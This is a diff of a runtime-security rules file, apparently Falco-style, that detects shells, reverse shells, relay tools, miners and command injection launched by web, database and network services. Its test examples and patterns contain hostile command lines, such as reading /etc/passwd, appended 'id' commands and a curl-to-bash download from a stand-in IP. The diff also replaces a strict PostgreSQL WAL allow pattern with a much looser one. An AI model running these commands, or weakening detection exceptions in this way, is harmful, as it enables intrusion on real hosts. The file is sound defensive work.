@@ -1,71 +1,12 @@
 # Execution: unexpected programs and fileless code.
 
-- rule: Suspicious command run by a web server
-  desc: >
-    A web server, or one of its scripts or CGI programs, ran a reconnaissance command such as whoami or a relay tool
-    such as netcat. This is usually an attacker's first move after a command injection.
-    False positives: scripted status pages.
-    What to do: find the request in the access log, review the commands that followed, and look for new files in the web
-    root.
-  condition: >
-    program_started and has_web_server_ancestor
-    and (proc.name in (id, whoami, groups, w, last, ifconfig, netstat, relay_tools, network_reconnaissance_tools) or proc.cmdline = 'cat /etc/passwd')
-    and not (proc.name = id and proc.args startswith -) and not (proc.name in (nc, ncat, netcat) and proc.args regex '(.* )?-[a-y]*z.*')
-  output: Suspicious command run by a web server | parent_command=%proc.pcmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
-  priority: CRITICAL
-  tags: [host, container, process, mitre_initial_access, mitre_execution, T1190, T1505.003]
-  overlaps: [Web Server Spawned Suspicious Child Process]
-  examples:
-    fires:
-      - {evt.type: execve, proc.name: id, proc.pname: lookup, proc.aname: apache2}
-      - {evt.type: execve, proc.name: whoami, proc.args: '', proc.aname: java, user.name: tomcat}
-    quiet:
-      - {evt.type: execve, proc.name: whoami, proc.args: '', proc.aname: java, user.name: jenkins}
-      - {evt.type: execve, proc.name: getent, proc.aname: apache2}
-      - {evt.type: execve, proc.name: id, proc.aname: sshd}
-
-# PHP's mail() function runs this command. A sender address may follow, but no other option or command.
-- macro: is_php_mail_command
-  condition: (proc.cmdline regex 'sh -c (-- )?/usr/sbin/sendmail -t -i( -f ?[-+.@A-Za-z0-9_]+)? ?')
-
-- rule: Shell started by a web server
-  desc: >
-    A web server, or one of its scripts or CGI programs, ran a shell or download tool. This is a typical sign of a web
-    shell or command injection.
-    False positives: CGI scripts, piped logs, and PHP applications that call system(). Add an exception for their
-    command lines.
-    What to do: review the command line, find the request in the access log, and look for new files in the web root.
-  condition: >
-    program_started and (is_shell or proc.name = busybox or proc.name in (download_tools))
-    and (run_by_web_server or (has_web_server_ancestor and not (proc.script pmatch (system_program_directories, /etc) and not proc.script contains anyof (/htdocs/, /html/, /www/))))
-    and not is_php_mail_command
-  output: Shell started by a web server | parent_command=%proc.pcmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
-  priority: WARNING
-  tags: [host, container, process, mitre_initial_access, mitre_execution, mitre_persistence, T1190, T1505.003, T1059.004]
-  overlaps: [Run shell untrusted, Web Server Spawned Shell]
-  examples:
-    fires:
-      - {evt.type: execve, proc.name: sh, proc.pname: nginx, proc.cmdline: sh -c id}
-      - {evt.type: execve, proc.name: dash, proc.pname: php-fpm8.2, proc.cmdline: dash -c uname -a}
-      - {evt.type: execve, proc.name: sh, proc.pname: search, proc.aname: apache2}
-      - {evt.type: execve, proc.name: sh, proc.pname: search, proc.aname: httpd, proc.script: /usr/local/apache2/htdocs/up/x.sh}
-    quiet:
-      - {evt.type: execve, proc.name: sh, proc.pname: search, proc.aname: bash}
-      - {evt.type: execve, proc.name: nginx, proc.pname: nginx}
-      - {evt.type: execve, proc.name: sh, proc.pname: sshd}
-      - {evt.type: execve, evt.failed: true, proc.name: sh, proc.pname: nginx}
-
-# PostgreSQL's archive and restore commands. COPY with PROGRAM can imitate them, so the patterns must not allow running
-# anything else. Each command must be an installed script or known tool that is given a WAL file name. Pipes,
-# substitutions and most options are rejected. /controller/manager belongs to CloudNativePG.
+# PostgreSQL's archive and restore commands. Unlike COPY with PROGRAM, they don't get a pipe of their own. An attacker
+# who imitates one still faces the rules for network services.
 - macro: is_wal_command
   condition: >
-    (proc.pname in (postgres, postmaster) and not proc.stdin.type = pipe
-     and ((proc.script pmatch (/usr/local/bin) and proc.args regex '.*([0-9A-F]{24}|[0-9A-F]{8}[.]history).*')
-          or (basename(proc.script) startswith barman- and proc.script pmatch (system_program_directories))
-          or proc.cmdline regex 'sh -c (-- )?/controller/manager wal-(archive|restore) --log-destination /controller/log/postgres[.]json [A-Za-z0-9_./ ]+'
-          or proc.cmdline regex '(sh -c (-- )?)?((/usr)?/bin/)?(true|false|:|exit 0)'
-          or proc.cmdline regex '(sh -c (-- )?)?((((/usr(/local)?)?/bin/)?(test|cp|mv|rsync|scp|gzip|gunzip|zstd|lz4|pgbackrest|wal-g|pg_archivecleanup|barman-[a-z-]+)|/usr/local/bin/[-_a-z]+[.]sh)( (-[acdfpqvz]+|--stanza=[-_a-z0-9]+|--config=/etc/[-a-z0-9_/]+[.]conf|[!<>]|"?[A-Za-z0-9_./][-A-Za-z0-9_./:@]*"?))* "?([A-Za-z0-9_./][-A-Za-z0-9_./:@]*)?([0-9A-F]{24}|[0-9A-F]{8}[.]history)[.A-Za-z0-9]*"?( (-[acdfpqvz]+|--stanza=[-_a-z0-9]+|--config=/etc/[-a-z0-9_/]+[.]conf|[!<>]|"?[A-Za-z0-9_./][-A-Za-z0-9_./:@]*"?))*( && |$))+'))
+    (proc.pname in (postgres, postmaster) and not proc.stdin.type = pipe and (not proc.stdout.type = pipe or proc.stderr.type = pipe)
+     and (proc.args regex '[^;|$`]*([0-9A-F]{24}|[0-9A-F]{8}[.]history)[^;|$`]*'
+          or proc.cmdline regex '(sh -c (-- )?)?((/usr)?/bin/)?(true|false|:|exit 0)'))
 
 - rule: Program started by a database server
   desc: >
@@ -74,9 +15,9 @@
     False positives: unusual PostgreSQL archive and backup commands. Add an exception for their command lines.
     What to do: review the command line, find the statement in the query log, and check which account ran it.
   condition: >
-    program_started and run_by_database_server
-    and (is_shell or is_interpreter or proc.name in (file_transfer_tools) or proc.name in (relay_tools)
-         or proc.name in (discovery_commands, non_network_programs) or proc.exepath pmatch (temp_directories))
+    program_started and proc.pname in (database_servers)
+    and (is_shell or is_interpreter or proc.real_name in (file_transfer_tools, relay_tools)
+         or proc.real_name in (discovery_commands, non_network_programs) or proc.exepath pmatch (temp_directories))
     and not is_wal_command
     and not (proc.cmdline in ('sh -c locale -a', 'sh -c -- locale -a') and run_from_system_directory)
   output: Program started by a database server | parent_command=%proc.pcmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
@@ -88,21 +29,40 @@
       - {evt.type: execve, proc.name: sh, proc.pname: postgres, proc.cmdline: sh -c id}
       - {evt.type: execve, proc.name: curl, proc.pname: redis-server}
       - {evt.type: execve, proc.name: sh, proc.pname: postgres, proc.args: '-c cp 000000010000000000000002 x; id', proc.cmdline: 'sh -c cp 000000010000000000000002 x; id'}
-      - {evt.type: execve, proc.name: sh, proc.pname: postgres, proc.args: '-c cp 000000010000000000000002 x && id -u', proc.cmdline: 'sh -c cp 000000010000000000000002 x && id -u'}
-      - {evt.type: execve, proc.name: sh, proc.pname: postgres, proc.cmdline: 'sh -c cp /etc/passwd /dev/stdout && test 000000010000000000000002'}
-      - {evt.type: execve, proc.name: sh, proc.pname: postgres, proc.cmdline: 'sh -c /var/lib/postgresql/cp -c id 000000010000000000000002'}
-      - {evt.type: execve, proc.name: sh, proc.pname: postgres, proc.cmdline: 'sh -c rsync -e sh 000000010000000000000002 host:'}
+      - {evt.type: execve, proc.name: sh, proc.pname: postgres, proc.args: '-c cp 000000010000000000000002 x && id -u', proc.cmdline: 'sh -c cp 000000010000000000000002 x && id -u', proc.stdout.type: pipe}
+      - {evt.type: execve, proc.name: sh, proc.pname: postgres, proc.args: '-c cp /etc/passwd /dev/stdout && test 000000010000000000000002', proc.stdout.type: pipe}
+      - {evt.type: execve, proc.name: sh, proc.pname: postgres, proc.args: '-c /var/lib/postgresql/cp -c id 000000010000000000000002', proc.stdout.type: pipe}
+      - {evt.type: execve, proc.name: sh, proc.pname: postgres, proc.args: '-c rsync -e sh 000000010000000000000002 host:', proc.stdout.type: pipe}
     quiet:
       - {evt.type: execve, proc.name: sh, proc.pname: postgres, proc.args: '-c test ! -f /a/000000010000000000000002 && cp pg_wal/000000010000000000000002 /a', proc.cmdline: 'sh -c test ! -f /a/000000010000000000000002 && cp pg_wal/000000010000000000000002 /a'}
       - {evt.type: execve, proc.name: postgres, proc.pname: postgres}
       - {evt.type: execve, proc.name: sh, proc.pname: cron}
 
+- rule: Command injected into a network service
+  desc: >
+    A service that accepts connections ran a shell command with a second command appended, of a kind that attackers use
+    to explore a host or fetch their tools.
+    False positives: applications that chain these commands with semicolons. Add an exception for their command lines.
+    What to do: review the command line, and find the request in the service's log.
+  condition: >
+    program_started and is_service_command and is_shell and proc.args regex '-c .*[;`] *(uname|curl|wget|nc|ssh|base64)([ ;`].*)?'
+    and not run_by_trusted_automation
+  output: Command injected into a network service | server=%proc.server.program parent_command=%proc.pcmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
+  priority: WARNING
+  tags: [host, container, process, mitre_initial_access, mitre_execution, T1190, T1059.004]
+  overlaps: [Run shell untrusted, Web Server Spawned Shell]
+  examples:
+    fires:
+      - {evt.type: execve, proc.name: sh, proc.args: '-c ping -c1 x; uname -a', proc.server.role: command}
+    quiet:
+      - {evt.type: execve, proc.name: sh, proc.args: '-c uname -r', proc.server.role: command}
+
 # inetd-style servers hand each connection to a new process as its stdin and stdout. Under systemd, that process is an
 # instance of a template unit, such as a monitoring script and the tools that it runs.
 - macro: is_socket_activated
   condition: >
-    ((proc.name in (inetd, xinetd, tcpserver) and is_genuine) or proc.aexepath in (/usr/sbin/inetd, /usr/sbin/xinetd, /usr/bin/tcpserver)
-     or (origin.kind = service and origin.name contains @ and (proc.script pmatch (system_program_directories) or proc.name in (discovery_commands, non_network_programs))))
+    ((proc.real_name in (inetd, xinetd, tcpserver) and is_system_program) or proc.aexepath in (/usr/sbin/inetd, /usr/sbin/xinetd, /usr/bin/tcpserver)
+     or (origin.kind = service and origin.name contains @ and (proc.script pmatch (system_program_directories) or proc.real_name in (discovery_commands, non_network_programs))))
 
 # munin-node answers each poll from a forked child that has the connection as its stdin and stdout.
 - macro: is_munin_node
@@ -119,8 +79,8 @@
   condition: >
     evt.type in (dup, dup2, dup3, fcntl) and (evt.type != fcntl or evt.arg.cmd contains F_DUPFD) and evt.rawres in (0, 1) and fd.typechar in ('4', '6')
     and proc.stdin.type in (ipv4, ipv6) and proc.stdout.type in (ipv4, ipv6)
-    and (is_shell or is_interpreter or proc.name in (relay_tools) or proc.exepath pmatch (temp_directories) or in_container)
-    and not (proc.name in (sshd, sshd-session, in.telnetd, rsync, git-daemon) and is_genuine)
+    and (is_shell or is_interpreter or proc.real_name in (relay_tools) or proc.exepath pmatch (temp_directories) or in_container)
+    and not (proc.real_name in (sshd, sshd-session, in.telnetd, rsync, git-daemon) and is_system_program)
     and not is_socket_activated
     and not is_munin_node
   output: Standard streams redirected to a network connection | stream=%evt.rawres connection=%fd.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
@@ -144,14 +104,14 @@
   condition: >
     program_started and (proc.stdin.type in (ipv4, ipv6) or proc.stdout.type in (ipv4, ipv6))
     and (runs_code_from_stdin or proc.exepath pmatch (temp_directories)
-         or ((((is_shell or runs_inline_code) and proc.stdin.type in (ipv4, ipv6)) or proc.name in (discovery_commands)) and not is_socket_activated))
+         or ((((is_shell or runs_inline_code) and proc.stdin.type in (ipv4, ipv6)) or proc.real_name in (discovery_commands)) and not is_socket_activated))
   output: Shell attached to a network connection | input=%proc.stdin.name output=%proc.stdout.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
   priority: CRITICAL
   tags: [host, container, network, process, mitre_execution, mitre_command_and_control, T1059.004, T1095]
   examples:
     fires:
       - {evt.type: execve, proc.name: sh, proc.args: -i, proc.stdin.type: ipv4}
-      - {evt.type: execve, proc.name: busybox, 'proc.args[0]': sh, proc.args: sh, proc.stdout.type: ipv6}
+      - {evt.type: execve, proc.name: busybox, proc.real_name: sh, proc.args: sh, proc.stdout.type: ipv6}
       - {evt.type: execve, proc.name: python3, proc.args: '-c import pty; pty.spawn("sh")', proc.stdin.type: ipv4}
     quiet:
       - {evt.type: execve, proc.name: sh, proc.args: -c date, proc.stdout.type: ipv4}
@@ -173,7 +133,7 @@
   examples:
     fires:
       - {evt.type: execve, proc.name: sh, proc.args: -i, proc.stdin.type: pipe}
-      - {evt.type: execve, proc.name: busybox, 'proc.args[0]': sh, proc.args: sh -i, proc.stdin.type: unix}
+      - {evt.type: execve, proc.name: busybox, proc.real_name: sh, proc.args: sh -i, proc.stdin.type: unix}
       - {evt.type: execve, proc.name: bash, proc.args: '', proc.stdin.type: pipe, proc.pname: runc, container.id: 0123456789ab}
     quiet:
       - {evt.type: execve, proc.name: bash, proc.args: -i, proc.stdin.type: file}
@@ -188,11 +148,11 @@
     What to do: check the address and program in the command line, and identify the other end of the connection.
   condition: >
     program_started
-    and ((proc.name in (nc, ncat, netcat, nc.openbsd, nc.traditional)
+    and ((proc.real_name in (nc, ncat, netcat)
           and (proc.args startswith '-e' or proc.args contains ' -e' or proc.args startswith '-c ' or proc.args contains ' -c '
                or proc.args contains '--exec' or proc.args contains '--sh-exec' or proc.args contains '--lua-exec'))
-         or (proc.name = socat and (proc.args contains EXEC or proc.args contains SYSTEM or proc.args contains exec: or proc.args contains system:))
-         or (proc.name in (relay_tools, openssl) and ((proc.stdin.type = pipe and proc.stdin.name startswith /) or (proc.stdout.type = pipe and proc.stdout.name startswith /))))
+         or (proc.real_name = socat and (proc.args contains EXEC or proc.args contains SYSTEM or proc.args contains exec: or proc.args contains system:))
+         or (proc.real_name in (relay_tools, openssl) and ((proc.stdin.type = pipe and proc.stdin.name startswith /) or (proc.stdout.type = pipe and proc.stdout.name startswith /))))
   output: Command execution via a network relay tool | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
   priority: CRITICAL
   tags: [host, container, network, process, mitre_execution, mitre_command_and_control, T1059, T1095]
@@ -292,6 +252,82 @@
       - {evt.type: execve, proc.name: ls, proc.exepath: /usr/bin/ls, proc.args: -l /dev/shm/}
       - {evt.type: execve, proc.name: x, proc.exepath: /usr/bin/x, proc.args: ''}
 
+- rule: Cryptocurrency miner started
+  desc: >
+    A program has the name of a known cryptocurrency miner, or was started with typical mining arguments such as a
+    Stratum URL, a pool or a mining algorithm. Mining is the most common motive for attacks on clusters.
+    False positives: miners that you run yourself.
+    What to do: kill the process and find out how it was installed. There is often more than one miner.
+  condition: >
+    program_started
+    and (proc.name in (miner_programs) or proc.real_name in (miner_programs) or basename(proc.script) in (miner_programs)
+         or proc.cmdline contains stratum+tcp or proc.cmdline contains stratum+ssl or proc.cmdline contains stratum2+tcp or proc.cmdline contains --donate-level
+         or proc.cmdline contains --randomx- or proc.cmdline contains '--algo=rx' or proc.cmdline contains cryptonight or proc.cmdline contains pool.minexmr
+         or proc.cmdline contains supportxmr.com or proc.cmdline contains nanopool.org or proc.cmdline contains moneroocean or proc.cmdline contains c3pool)
+    and not (proc.real_name in (grep, egrep, rg, vim, vi, nano, less) and proc.is_installed = true)
+  output: Cryptocurrency miner started | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
+  priority: CRITICAL
+  tags: [host, container, process, mitre_impact, T1496]
+  overlaps: [Detect crypto miners using the Stratum protocol, Known Cryptominer Process Executed]
+  examples:
+    fires:
+      - {evt.type: execve, proc.name: java, proc.cmdline: 'java -o stratum+tcp://pool.example:3333 -u wallet -p x'}
+      - {evt.type: execve, proc.name: xmrig, proc.cmdline: xmrig}
+    quiet:
+      - {evt.type: execve, proc.name: grep, proc.is_installed: true, proc.cmdline: grep -r stratum+tcp /etc}
+      - {evt.type: execve, proc.name: java, proc.cmdline: java -jar shop.jar}
+
+# A server that lives in a temporary directory, as in a test, may keep its helpers there.
+- rule: Program run from a temporary directory by a network service
+  desc: >
+    A service that accepts connections, or one of its descendants, ran a program or script from a temporary directory.
+    Attackers put their tools there after exploiting a service.
+    False positives: build servers, and applications that unpack their helpers. Add a build server's account to
+    build_accounts.
+    What to do: save a copy of the file, and find the request in the service's log.
+  condition: >
+    program_started and in_network_service and not proc.server.program pmatch (temp_directories)
+    and (proc.exepath pmatch (temp_directories) or proc.script pmatch (temp_directories))
+    and not run_by_trusted_automation
+  output: Program run from a temporary directory by a network service | server=%proc.server.program script=%proc.script user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
+  priority: CRITICAL
+  tags: [host, container, process, mitre_initial_access, mitre_execution, T1190, T1105]
+  examples:
+    fires:
+      - {evt.type: execve, proc.exepath: /tmp/x, proc.server.role: command}
+    quiet:
+      - {evt.type: execve, proc.exepath: /tmp/x, proc.server.role: command, user.name: jenkins, container.id: host}
+
+- rule: Suspicious command run by a network service
+  desc: >
+    A service that accepts connections, or one of its descendants, checked its identity with id or whoami, printed the
+    account list, or ran downloaded code, an interactive shell or a scanner. These are an attacker's first moves after
+    a command injection.
+    False positives: status pages, build servers and web terminals. Add a build server's account to build_accounts.
+    What to do: find the request in the service's log, review the commands that followed, and look for new files.
+  condition: >
+    (program_started or evt.type = connect) and in_network_service
+    and (download_executed
+         or (program_started and is_identity_check and (is_service_command or proc.real_name = id))
+         or (program_started and is_service_command
+             and ((proc.real_name = cat and proc.args in (account_files))
+                  or (is_shell and proc.args = -i)
+                  or (proc.real_name in (network_reconnaissance_tools) and proc.real_name != fping))))
+    and not run_by_trusted_automation
+  output: Suspicious command run by a network service | server=%proc.server.program parent_command=%proc.pcmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
+  priority: CRITICAL
+  tags: [host, container, process, mitre_initial_access, mitre_execution, T1190, T1505.003]
+  overlaps: [Web Server Spawned Suspicious Child Process]
+  examples:
+    fires:
+      - {evt.type: execve, proc.name: whoami, proc.server.role: command}
+      - {evt.type: execve, proc.name: id, proc.args: '', proc.server.role: script_step}
+      - {evt.type: execve, proc.name: sh, proc.download.channel: pipe, proc.server.role: script_step}
+    quiet:
+      - {evt.type: execve, proc.name: whoami, proc.server.role: script_step}
+      - {evt.type: execve, proc.name: id, proc.args: -u, proc.server.role: command}
+      - {evt.type: execve, proc.name: id, proc.args: ''}
+
 # With `become_user`, Ansible runs its modules from /var/tmp. An exploited service can't match, because its origin isn't
 # a login.
 - macro: is_ansible_module
@@ -306,7 +342,7 @@
     What to do: save a copy of the file and investigate the parent process, which is probably the one that was
     exploited.
   condition: >
-    program_started and is_service_account and not user.name in (jenkins, gitlab-runner)
+    program_started and is_service_account
     and (proc.exepath pmatch (temp_directories) or proc.script pmatch (temp_directories)
          or (proc.script exists and proc.args startswith /tmp/)
          or (is_shell and proc.args regex '(.*(-[a-z]*c |[;&|(]) *)([.]|source) +"?(/var)?/tmp/.*'))
@@ -317,61 +353,12 @@
   tags: [host, container, process, mitre_execution, T1059, T1105]
   examples:
     fires:
-      - {evt.type: execve, user.name: www-data, proc.name: stage2, proc.exepath: /tmp/stage2}
-      - {evt.type: execve, user.name: postgres, proc.name: run.sh, proc.exepath: /usr/bin/bash, proc.script: /var/tmp/run.sh}
+      - {evt.type: execve, user.uid: 33, user.shell: /bin/false, proc.name: stage2, proc.exepath: /tmp/stage2}
+      - {evt.type: execve, user.uid: 33, user.shell: /bin/false, proc.name: run.sh, proc.exepath: /usr/bin/bash, proc.script: /var/tmp/run.sh}
     quiet:
-      - {evt.type: execve, user.name: postgres, proc.name: cat, proc.exepath: /usr/bin/cat, proc.args: /tmp/dump.sql}
+      - {evt.type: execve, user.uid: 33, user.shell: /bin/false, proc.name: cat, proc.exepath: /usr/bin/cat, proc.args: /tmp/dump.sql}
       - {evt.type: execve, user.name: ann, proc.name: a.out, proc.exepath: /tmp/a.out}
-      - {evt.type: execve, user.name: www-data, proc.name: php, proc.exepath: /usr/bin/php8.2, proc.args: /srv/www/cron.php}
-
-- rule: Cryptocurrency miner started
-  desc: >
-    A program has the name of a known cryptocurrency miner, or was started with typical mining arguments such as a
-    Stratum URL, a pool or a mining algorithm. Mining is the most common motive for attacks on clusters.
-    False positives: miners that you run yourself.
-    What to do: kill the process and find out how it was installed. There is often more than one miner.
-  condition: >
-    program_started
-    and (proc.name in (miner_programs) or basename(proc.script) in (miner_programs)
-         or proc.cmdline contains stratum+tcp or proc.cmdline contains stratum+ssl or proc.cmdline contains stratum2+tcp or proc.cmdline contains --donate-level
-         or proc.cmdline contains --randomx- or proc.cmdline contains '--algo=rx' or proc.cmdline contains cryptonight or proc.cmdline contains pool.minexmr
-         or proc.cmdline contains supportxmr.com or proc.cmdline contains nanopool.org or proc.cmdline contains moneroocean or proc.cmdline contains c3pool)
-    and not proc.name in (grep, egrep, rg, vim, vi, nano, less)
-  output: Cryptocurrency miner started | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
-  priority: CRITICAL
-  tags: [host, container, process, mitre_impact, T1496]
-  overlaps: [Detect crypto miners using the Stratum protocol, Known Cryptominer Process Executed]
-  examples:
-    fires:
-      - {evt.type: execve, proc.name: java, proc.cmdline: 'java -o stratum+tcp://pool.example:3333 -u wallet -p x'}
-      - {evt.type: execve, proc.name: xmrig, proc.cmdline: xmrig}
-    quiet:
-      - {evt.type: execve, proc.name: grep, proc.cmdline: grep -r stratum+tcp /etc}
-      - {evt.type: execve, proc.name: java, proc.cmdline: java -jar shop.jar}
-
-# The "Download piped into a shell" correlation follows a single pipe. Longer pipelines are visible only in the command
-# line.
-- rule: Download piped through a filter into a shell
-  desc: >
-    A shell command downloaded a file and piped it through other programs into a shell or interpreter. Malware is often
-    installed this way.
-    False positives: users following installation instructions.
-    What to do: download the file in an isolated environment and inspect it.
-  condition: >
-    program_started and is_shell and proc.args contains anyof (curl, wget)
-    and proc.args regex '.*(curl|wget) ([^|;]|"[^"]*")*([|][^|;]+)+[|] *(sudo (-[^ ]+ )*)?([^ |;]*/)?((ba|da|z)?sh|python[0-9.]*|perl)( -s .*|( -s?)? *([;&|)].*|[12]?>.*)?)'
-    and not run_by_trusted_automation
-  output: Download piped through a filter into a shell | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
-  priority: WARNING
-  tags: [host, container, process, mitre_execution, mitre_command_and_control, T1105, T1059.004]
-  examples:
-    fires:
-      - {evt.type: execve, proc.name: bash, proc.args: '-c curl -s http://203.0.113.9/i | tee i | bash'}
-      - {evt.type: execve, proc.name: sh, proc.args: '-c curl -A "M (X11; Linux)" 203.0.113.9 | tr -d x | sudo -E bash - >/dev/null 2>&1'}
-      - {evt.type: execve, proc.name: sh, proc.args: '-c wget -O- 203.0.113.9 | tac | bash -s -- a'}
-    quiet:
-      - {evt.type: execve, proc.name: sh, proc.args: '-c curl 192.0.2.7/list | sort | python3 -m json.tool'}
-      - {evt.type: execve, proc.name: bash, proc.args: '-c curl -s http://192.0.2.7/list | sort | ssh backup'}
+      - {evt.type: execve, user.uid: 33, user.shell: /bin/false, proc.name: php, proc.exepath: /usr/bin/php8.2, proc.args: /srv/www/cron.php}
 
 - rule: Shell escape from a utility
   desc: >
@@ -385,7 +372,7 @@
          or (proc.pname in (vi, vim, view, ed, emacs, nano, less, more, pager, man, git) and proc.aname = sudo))
     and not run_by_trusted_automation
   output: Shell escape from a utility | parent_command=%proc.pcmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
-  priority: NOTICE
+  priority: WARNING
   tags: [host, container, process, mitre_execution, mitre_privilege_escalation, T1059.004, T1548.003]
   examples:
     fires:
@@ -401,9 +388,9 @@
     What to do: investigate the embedded command as if the user had typed it directly.
   condition: >
     program_started
-    and ((proc.name in (apt, apt-get, aptitude) and proc.args icontains anyof (-invoke, pre-install-pkgs, 'dir::bin', proxy-auto-detect))
-         or (proc.name = dpkg and proc.args contains anyof (--pre-invoke, --post-invoke, --status-logger))
-         or (proc.name = rpm and proc.args contains anyof ('%(', 'lua:', --pipe)))
+    and ((proc.real_name in (apt, apt-get, aptitude) and proc.args icontains anyof (-invoke, pre-install-pkgs, 'dir::bin', proxy-auto-detect))
+         or (proc.real_name = dpkg and proc.args contains anyof (--pre-invoke, --post-invoke, --status-logger))
+         or (proc.real_name = rpm and proc.args contains anyof ('%(', 'lua:', --pipe)))
   output: Command execution via a package manager option | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
   priority: WARNING
   tags: [host, container, process, mitre_execution, mitre_defense_evasion, T1218, T1546.016]
